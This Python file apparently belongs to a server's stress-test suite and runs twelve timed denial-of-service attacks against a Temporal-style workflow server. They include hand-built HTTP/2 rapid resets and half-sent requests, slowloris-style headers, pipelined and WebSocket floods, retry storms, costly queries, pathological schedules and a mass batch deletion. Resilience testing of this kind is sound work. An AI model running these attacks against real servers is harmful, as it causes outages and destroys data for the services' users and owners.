"""Attacks on a server. Each attack runs in its own process for a given time.

usage: attacks.py NAME ADDRESS HTTP_ADDRESS SECONDS

The process prepares the attack, prints "ready", and begins when it reads a line. It uses the client
of the test suites.
"""

import json
import resource
import selectors
import socket
import struct
import sys
import threading
import time
import urllib.request
import uuid
from collections.abc import Callable
from concurrent.futures import ThreadPoolExecutor
from dataclasses import dataclass
from pathlib import Path

sys.path.insert(0, str(Path(__file__).resolve().parent.parent / "tests" / "shared"))

import grpc
from client import Client, seconds

SERVICE = "/temporal.api.workflowservice.v1.WorkflowService"


@dataclass
class Target:
    address: str
    http_address: str
    # When the attack ends, in the time of time.monotonic().
    until: float = 0.0

    def goes_on(self) -> bool:
        return time.monotonic() < self.until

    def callers(self, count: int, call: Callable[[Client], object]) -> None:
        """Runs several clients, each of which makes one call after the other."""

        def repeat() -> None:
            client = Client(self.address)
            while self.goes_on():
                try:
                    call(client)
                except grpc.RpcError:
                    time.sleep(0.01)  # the server is right to refuse the call

        with ThreadPoolExecutor(count) as pool:
            for caller in [pool.submit(repeat) for _ in range(count)]:
                caller.result()


def allow_many_sockets() -> None:
    most = resource.getrlimit(resource.RLIMIT_NOFILE)[1]
    resource.setrlimit(resource.RLIMIT_NOFILE, (most, most))


def start(client: Client, workflow_id: str, **fields):
    fields = {"workflow_type": {"name": "T"}, "task_queue": {"name": "nobody"}, **fields}
    return client.future(
        "StartWorkflowExecution", workflow_id=workflow_id, request_id=workflow_id, **fields
    )


def start_many(client: Client, count: int, prefix: str) -> None:
    """Starts workflows in groups, so that they share commits."""
    for first in range(0, count, 500):
        for call in [start(client, f"{prefix}-{first + number}") for number in range(500)]:
            call.result()


# -- HTTP/2 by hand, because no library sends such requests ----------------------------------------

DATA, HEADERS, RESET, SETTINGS, WINDOW_UPDATE = 0, 1, 3, 4, 8
END_STREAM, END_HEADERS, ACK = 1, 4, 1


class Connection:
    """A connection that ignores all answers. The server may send `window` bytes of each."""

    def __init__(self, target: Target, window: int = 65_535):
        host, port = target.address.rsplit(":", 1)
        self.socket = socket.create_connection((host, int(port)), timeout=5)
        self.stream = 1
        self.socket.sendall(b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n")
        self.send(SETTINGS, 0, struct.pack(">HI", 4, window), stream=0)
        self.send(SETTINGS, ACK, b"", stream=0)
        threading.Thread(target=self.drain, daemon=True).start()

    def drain(self) -> None:
        try:
            while self.socket.recv(1 << 16):
                pass
        except OSError:
            pass  # the server has closed the connection

    def send(self, kind: int, flags: int, payload: bytes, stream: int | None = None) -> None:
        number = self.stream if stream is None else stream
        head = (
            struct.pack(">I", len(payload))[1:] + bytes([kind, flags]) + struct.pack(">I", number)
        )
        self.socket.sendall(head + payload)

    def begin(self, method: str) -> None:
        """Sends the headers of a call on a new stream."""
        self.stream += 2
        fields = {
            ":method": "POST",
            ":scheme": "http",
            ":path": f"{SERVICE}/{method}",
            ":authority": "a",
        }
        fields |= {"content-type": "application/grpc", "te": "trailers", "grpc-timeout": "1S"}
        literal = b"".join(
            b"\0" + bytes([len(name)]) + name.encode() + bytes([len(value)]) + value.encode()
            for name, value in fields.items()
        )
        self.send(HEADERS, END_HEADERS, literal)


def reconnecting(target: Target, window: int, attack: Callable[[Connection], None]) -> None:
    """Repeats an attack. If the server closes the connection, it opens a new one."""
    connections = []  # they stay open, because the server frees their memory when they close
    while target.goes_on():
        try:
            connections.append(Connection(target, window))
            while target.goes_on():
                attack(connections[-1])
        except OSError:
            time.sleep(0.1)


# -- the attacks: each function prepares an attack and returns the function that runs it -----------


def half_sent_requests(target: Target) -> Callable[[], None]:
    """Sends requests of 1 MB without their last bytes."""
    head, part = b"\0" + struct.pack(">I", 1_000_000), b"x" * 16_000

    def attack(connection: Connection) -> None:
        connection.begin("StartWorkflowExecution")
        connection.send(DATA, 0, head)
        # This fits into the first window of a stream, so the attack need not read window updates.
        for _ in range(3):
            connection.send(DATA, 0, part)
        time.sleep(0.001)

    return lambda: reconnecting(target, 65_535, attack)


def unread_answers(target: Target) -> Callable[[], None]:
    """Requests a history of 2 MB and reads no byte of the answer."""
    client = Client(target.address)
    large = {"payloads": [{"data": b"x" * 1_900_000}]}
    start(client, "large", input=large).result()
    # A GetWorkflowExecutionHistoryRequest with the namespace and the workflow id.
    message = b"\x0a\x07default\x12\x07\x0a\x05large"

    def attack(connection: Connection) -> None:
        connection.begin("GetWorkflowExecutionHistory")
        connection.send(DATA, END_STREAM, b"\0" + struct.pack(">I", len(message)) + message)
        time.sleep(0.002)

    return lambda: reconnecting(target, 0, attack)


def worker_heartbeats(target: Target) -> Callable[[], None]:
    """Reports ten thousand new workers in every request."""

    def attack(client: Client) -> None:
        workers = [{"worker_instance_key": uuid.uuid4().hex} for _ in range(10_000)]
        client("RecordWorkerHeartbeat", worker_heartbeat=workers)

    return lambda: target.callers(3, attack)


def slow_http_headers(target: Target) -> Callable[[], None]:
    """Sends HTTP headers that never end, on more connections than a process usually may open."""
    allow_many_sockets()
    host, port = target.http_address.rsplit(":", 1)

    def attack() -> None:
        connections = []
        while target.goes_on():
            try:
                if len(connections) < 1_100:
                    connections.append(socket.create_connection((host, int(port)), timeout=1))
                    connections[-1].sendall(b"GET /healthz HTTP/1.1\r\nHost: a\r\nX-Slow: ")
                else:
                    time.sleep(0.1)
            except OSError:
                time.sleep(0.1)

    return attack


def pipelined_http_requests(target: Target) -> Callable[[], None]:
    """1,500 HTTP connections that each send a thousand requests at once, and read nothing."""
    allow_many_sockets()
    host, port = target.http_address.rsplit(":", 1)
    request = f"GET {{}} HTTP/1.1\r\nHost: {target.http_address}\r\n\r\n"
    requests = (999 * request.format("/healthz") + request.format("/openapi.yaml")).encode()

    def attack() -> None:
        connections = []
        while target.goes_on():
            try:
                if len(connections) < 1_500:
                    connection = socket.create_connection((host, int(port)), timeout=1)
                    connection.setblocking(False)
                    connection.send(requests)
                    connections.append(connection)
                else:
                    time.sleep(0.1)
            except OSError:
                time.sleep(0.1)

    return attack


def job_sockets(target: Target) -> Callable[[], None]:
    """1,000 WebSockets that each add 100 jobs in a frame, and wait for the answer before the next."""
    allow_many_sockets()
    host, port = target.http_address.rsplit(":", 1)
    upgrade = (
        f"GET /jobs/v1/default/connect HTTP/1.1\r\nHost: {target.http_address}\r\n"
        "Connection: Upgrade\r\nUpgrade: websocket\r\nSec-WebSocket-Version: 13\r\n"
        "Sec-WebSocket-Key: AAAAAAAAAAAAAAAAAAAAAA==\r\n\r\n"
    )
    calls = [{"id": number, "queue": "flooded", "op": "add"} for number in range(1, 101)]
    text = json.dumps({"calls": calls}).encode()
    # A text frame with a length of 16 bits, and a mask of zeros.
    frame = struct.pack(">BBHI", 0x81, 0xFE, len(text), 0) + text
    sockets = selectors.DefaultSelector()
    for _ in range(1_000):
        connection = socket.create_connection((host, int(port)), timeout=5)
        connection.sendall(upgrade.encode())
        sockets.register(connection, selectors.EVENT_READ)

    def attack() -> None:
        while target.goes_on():
            for key, _ in sockets.select(0.1):
                try:
                    key.fileobj.recv(1 << 16)
                    key.fileobj.sendall(frame)
                except OSError:
                    sockets.unregister(key.fileobj)

    return attack


def retries_without_a_worker(target: Target) -> Callable[[], None]:
    """Starts 100 workflows that time out after a millisecond and are retried after another."""

    def attack() -> None:
        client = Client(target.address)
        left = max(target.until - time.monotonic(), 1)
        tick = seconds(0.001)
        retry = {"initial_interval": tick, "maximum_interval": tick, "backoff_coefficient": 1.0}
        times = {"workflow_run_timeout": tick, "workflow_execution_timeout": seconds(left)}
        for number in range(100):
            start(client, f"retried-{number}", retry_policy=retry, **times).result()
        time.sleep(max(target.until - time.monotonic(), 0))

    return attack


def gzip_answers(target: Target) -> Callable[[], None]:
    """Requests large compressed histories, and the largest document of the HTTP port."""
    client = Client(target.address)
    text = " ".join(str(number) for number in range(200_000)).encode()[:1_900_000]
    start(client, "large", input={"payloads": [{"data": text}]}).result()
    message = b"\x0a\x07default\x12\x07\x0a\x05large"

    def attack(client: Client) -> None:
        read = client.channel.unary_unary(f"{SERVICE}/GetWorkflowExecutionHistory")
        read(message, timeout=10, compression=grpc.Compression.Gzip)
        try:
            urllib.request.urlopen(f"http://{target.http_address}/openapi.yaml", timeout=10).read()
        except OSError:
            pass

    return lambda: target.callers(20, attack)


def costly_lists(target: Target) -> Callable[[], None]:
    """Lists 20,000 runs with filters that no index supports."""
    start_many(Client(target.address), 20_000, "listed")
    query = "WorkflowId != 'x' AND HistoryLength > 1000 AND StartTime > '2000-01-01T00:00:00Z'"
    return lambda: target.callers(40, lambda client: client("ListWorkflowExecutions", query=query))


def rapid_resets(target: Target) -> Callable[[], None]:
    """Opens streams and resets them at once."""

    def attack(connection: Connection) -> None:
        connection.begin("GetSystemInfo")
        connection.send(RESET, 0, struct.pack(">I", 8))

    return lambda: reconnecting(target, 65_535, attack)


def heavy_schedules(target: Target) -> Callable[[], None]:
    """Creates schedules that match and exclude every second, with a backfill of a century."""

    def attack() -> None:
        client = Client(target.address)
        ranges = {"second": (0, 59), "minute": (0, 59), "hour": (0, 23)}
        ranges |= {"month": (1, 12), "day_of_month": (1, 31), "day_of_week": (0, 6)}
        excluded = {name: [{"start": first, "end": last}] for name, (first, last) in ranges.items()}
        spec = {"interval": [{"interval": seconds(1)}], "exclude_structured_calendar": [excluded]}
        workflow = {
            "workflow_id": "w",
            "workflow_type": {"name": "T"},
            "task_queue": {"name": "nobody"},
        }
        backfill = {"start_time": {"seconds": 0}, "end_time": {"seconds": 3_155_760_000}}
        for number in range(4):
            try:
                client(
                    "CreateSchedule",
                    schedule_id=f"heavy-{number}",
                    request_id=f"heavy-{number}",
                    schedule={"spec": spec, "action": {"start_workflow": workflow}},
                    initial_patch={"backfill_request": [backfill]},
                )
            except grpc.RpcError:
                pass  # the server refused the schedule, or answered too late
        time.sleep(max(target.until - time.monotonic(), 0))

    return attack


def mass_deletion(target: Target) -> Callable[[], None]:
    """Deletes 20,000 runs with one batch operation."""
    client = Client(target.address)
    start_many(client, 20_000, "doomed")

    def attack() -> None:
        client(
            "StartBatchOperation",
            job_id="delete",
            reason="bench",
            visibility_query="WorkflowType = 'T' AND TaskQueue = 'nobody'",
            deletion_operation={"identity": "bench"},
        )
        time.sleep(max(target.until - time.monotonic(), 0))

    return attack


ATTACKS = {
    attack.__name__.replace("_", "-"): attack
    for attack in (
        half_sent_requests,
        unread_answers,
        worker_heartbeats,
        slow_http_headers,
        pipelined_http_requests,
        job_sockets,
        retries_without_a_worker,
        gzip_answers,
        costly_lists,
        rapid_resets,
        heavy_schedules,
        mass_deletion,
    )
}

if __name__ == "__main__":
    name, address, http_address, duration = sys.argv[1:]
    attacked = Target(address, http_address)
    run = ATTACKS[name](attacked)
    print("ready", flush=True)
    sys.stdin.readline()
    attacked.until = time.monotonic() + float(duration)
    run()
